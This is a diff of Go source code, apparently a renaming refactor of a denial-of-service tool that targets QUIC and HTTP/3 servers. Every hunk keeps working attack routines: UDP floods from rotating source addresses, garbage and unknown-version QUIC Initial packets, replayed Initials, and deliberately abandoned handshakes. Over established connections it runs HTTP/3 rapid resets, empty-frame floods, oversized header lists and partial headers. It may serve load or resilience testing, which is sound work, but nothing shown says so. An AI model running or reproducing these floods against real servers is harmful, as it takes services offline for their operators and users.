@@ -14,8 +14,8 @@ import (
 	"github.com/quic-go/quic-go/http3"
 )
 
-// packets sends generated datagrams from rotating sockets without completing address validation.
-func packets(next func(i int) []byte) func(*attacker) (func(context.Context), error) {
+// udpFlood sends generated datagrams from rotating sockets without completing address validation.
+func udpFlood(next func(i int) []byte) func(*attacker) (func(context.Context), error) {
 	return func(a *attacker) (func(context.Context), error) {
 		to, err := net.ResolveUDPAddr("udp", a.addr)
 		if err != nil {
@@ -46,7 +46,7 @@ func packets(next func(i int) []byte) func(*attacker) (func(context.Context), er
 			for i := 0; ctx.Err() == nil; i++ {
 				if n, err := sockets[i%len(sockets)].Write(next(i)); err == nil {
 					a.sent.Add(int64(n))
-					a.count.Add(1)
+					a.connsOrPackets.Add(1)
 				}
 			}
 			for _, c := range sockets {
@@ -57,25 +57,25 @@ func packets(next func(i int) []byte) func(*attacker) (func(context.Context), er
 	}
 }
 
-// quicGarbage sends Initial packets that nobody can decrypt.
+// quicGarbage sends QUIC Initial packets with random contents, which the server cannot decrypt.
 func quicGarbage(a *attacker) (func(context.Context), error) {
 	b := make([]byte, 1200)
 	_, _ = rand.Read(b) // never fails
 	copy(b, "\xc3\x00\x00\x00\x01\x08")
 	copy(b[14:], "\x08")
-	copy(b[23:], "\x00\x44\x98") // no token; the length of the rest
-	return packets(func(i int) []byte {
+	copy(b[23:], "\x00\x44\x98") // an empty token, then the length of the remaining bytes
+	return udpFlood(func(i int) []byte {
 		b[6], b[7], b[8] = byte(i), byte(i>>8), byte(i>>16)
 		return b
 	})(a)
 }
 
-// quicVersions requests a QUIC version that does not exist.
-func quicVersions(a *attacker) (func(context.Context), error) {
+// quicUnknownVersion requests a QUIC version that does not exist.
+func quicUnknownVersion(a *attacker) (func(context.Context), error) {
 	b := make([]byte, 1200)
 	copy(b, "\xc0\x1a\x2a\x3a\x4a\x08")
 	copy(b[14:], "\x08")
-	return packets(func(i int) []byte {
+	return udpFlood(func(i int) []byte {
 		b[6], b[7] = byte(i), byte(i>>8)
 		return b
 	})(a)
@@ -91,7 +91,7 @@ func quicInitials(a *attacker) (func(context.Context), error) {
 	var first [][]byte
 	for len(first) < 5000 {
 		ctx, cancel := context.WithCancel(context.Background())
-		conf := cheapTLS(http3.NextProtoH3)
+		conf := lowCostTLSConfig(http3.NextProtoH3)
 		conf.MinVersion = tls.VersionTLS13
 		done := make(chan struct{})
 		go func() {
@@ -112,27 +112,27 @@ func quicInitials(a *attacker) (func(context.Context), error) {
 			first = append(first, b[:n])
 		}
 	}
-	return packets(func(i int) []byte { return first[i%len(first)] })(a)
+	return udpFlood(func(i int) []byte { return first[i%len(first)] })(a)
 }
 
-// quicUnfinished starts handshakes and abandons them after address validation.
-func quicUnfinished(a *attacker) (func(context.Context), error) {
+// quicUnfinishedHandshakes starts handshakes and abandons them after address validation.
+func quicUnfinishedHandshakes(a *attacker) (func(context.Context), error) {
 	to, err := net.ResolveUDPAddr("udp", a.addr)
 	return func(ctx context.Context) {
-		conf := cheapTLS(http3.NextProtoH3)
+		conf := lowCostTLSConfig(http3.NextProtoH3)
 		conf.MinVersion = tls.VersionTLS13
 		conf.VerifyConnection = func(tls.ConnectionState) error { <-ctx.Done(); return ctx.Err() }
 		var wg sync.WaitGroup
-		for i := range int64(attackers) {
+		for i := range int64(attackSourceAddrs) {
 			socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(i)})
 			if err != nil {
 				continue
 			}
-			tr := &quic.Transport{Conn: countedPackets{socket, a}}
+			tr := &quic.Transport{Conn: countingPacketConn{socket, a}}
 			for range 300 {
 				wg.Go(func() {
 					for ctx.Err() == nil {
-						a.count.Add(1)
+						a.connsOrPackets.Add(1)
 						_, _ = tr.Dial(ctx, to, conf, nil) // expected to fail
 					}
 				})
@@ -143,18 +143,18 @@ func quicUnfinished(a *attacker) (func(context.Context), error) {
 	}, err
 }
 
-// onQUIC repeats an attack on new streams of established connections.
-func onQUIC(stream func(*quic.Stream)) func(*attacker) (func(context.Context), error) {
+// quicStreamAttack repeats an attack on new streams of established connections.
+func quicStreamAttack(stream func(*quic.Stream)) func(*attacker) (func(context.Context), error) {
 	return func(a *attacker) (func(context.Context), error) {
 		return func(ctx context.Context) {
 			for ctx.Err() == nil {
-				a.count.Add(1)
-				socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(a.count.Load())})
+				a.connsOrPackets.Add(1)
+				socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(a.connsOrPackets.Load())})
 				if err != nil {
 					continue
 				}
 				to, _ := net.ResolveUDPAddr("udp", a.addr) // the address is known to be valid
-				c, err := quic.Dial(ctx, countedPackets{socket, a}, to, cheapTLS(http3.NextProtoH3), nil)
+				c, err := quic.Dial(ctx, countingPacketConn{socket, a}, to, lowCostTLSConfig(http3.NextProtoH3), nil)
 				for err == nil {
 					var s *quic.Stream
 					if s, err = c.OpenStreamSync(ctx); err == nil {
@@ -170,21 +170,21 @@ func onQUIC(stream func(*quic.Stream)) func(*attacker) (func(context.Context), e
 	}
 }
 
-// countedPackets is a socket whose bytes an attacker counts.
-type countedPackets struct {
+// countingPacketConn wraps a UDP socket and adds its traffic to the attacker's byte counters.
+type countingPacketConn struct {
 	net.PacketConn
-	a *attacker
+	attacker *attacker
 }
 
-func (c countedPackets) ReadFrom(p []byte) (int, net.Addr, error) {
+func (c countingPacketConn) ReadFrom(p []byte) (int, net.Addr, error) {
 	n, from, err := c.PacketConn.ReadFrom(p)
-	c.a.received.Add(int64(n))
+	c.attacker.received.Add(int64(n))
 	return n, from, err
 }
 
-func (c countedPackets) WriteTo(p []byte, to net.Addr) (int, error) {
+func (c countingPacketConn) WriteTo(p []byte, to net.Addr) (int, error) {
 	n, err := c.PacketConn.WriteTo(p, to)
-	c.a.sent.Add(int64(n))
+	c.attacker.sent.Add(int64(n))
 	return n, err
 }
 
@@ -195,14 +195,14 @@ func h3Request(method, more string) []byte {
 }
 
 var (
-	h3Head       = h3Request("\xd1", "")                                // GET
-	h3Post       = h3Request("\xd4", "")                                // POST
-	h3ManyFields = h3Request("\xd1", strings.Repeat("\x21a\x01b", 120)) // length-prefixed names and values
-	h3TooMany    = h3Request("\xd1", strings.Repeat("\x21a\x01b", 400))
+	h3GetRequest     = h3Request("\xd1", "")                                // GET
+	h3PostRequest    = h3Request("\xd4", "")                                // POST
+	h3ManyHeaders    = h3Request("\xd1", strings.Repeat("\x21a\x01b", 120)) // length-prefixed names and values
+	h3TooManyHeaders = h3Request("\xd1", strings.Repeat("\x21a\x01b", 400))
 )
 
-// h3Abandon sends a request and abandons it.
-func h3Abandon(head []byte) func(*quic.Stream) {
+// h3SendAndCancel sends a request and abandons it.
+func h3SendAndCancel(head []byte) func(*quic.Stream) {
 	return func(s *quic.Stream) {
 		_, _ = s.Write(head)
 		_ = s.Close()
@@ -210,11 +210,11 @@ func h3Abandon(head []byte) func(*quic.Stream) {
 	}
 }
 
-// h3Frames starts a request and then sends empty frames.
-func h3Frames(frame string) func(*quic.Stream) {
-	b := []byte(strings.Repeat(frame, sendSize/len(frame)))
+// h3FrameFlood starts a request and then sends empty frames.
+func h3FrameFlood(frame string) func(*quic.Stream) {
+	b := []byte(strings.Repeat(frame, writeBatchBytes/len(frame)))
 	return func(s *quic.Stream) {
-		_, err := s.Write(h3Post)
+		_, err := s.Write(h3PostRequest)
 		for i := 0; err == nil && i < 64; i++ {
 			_, err = s.Write(b)
 		}
@@ -223,10 +223,10 @@ func h3Frames(frame string) func(*quic.Stream) {
 	}
 }
 
-var h3Resets = onQUIC(func(s *quic.Stream) {
-	_, _ = s.Write(h3Head)
+var h3RapidResets = quicStreamAttack(func(s *quic.Stream) {
+	_, _ = s.Write(h3GetRequest)
 	s.CancelWrite(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
 	s.CancelRead(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
 })
 
-var h3HalfHeads = onQUIC(func(s *quic.Stream) { _, _ = s.Write(h3Head[:5]) })
+var h3PartialHeaders = quicStreamAttack(func(s *quic.Stream) { _, _ = s.Write(h3GetRequest[:5]) })
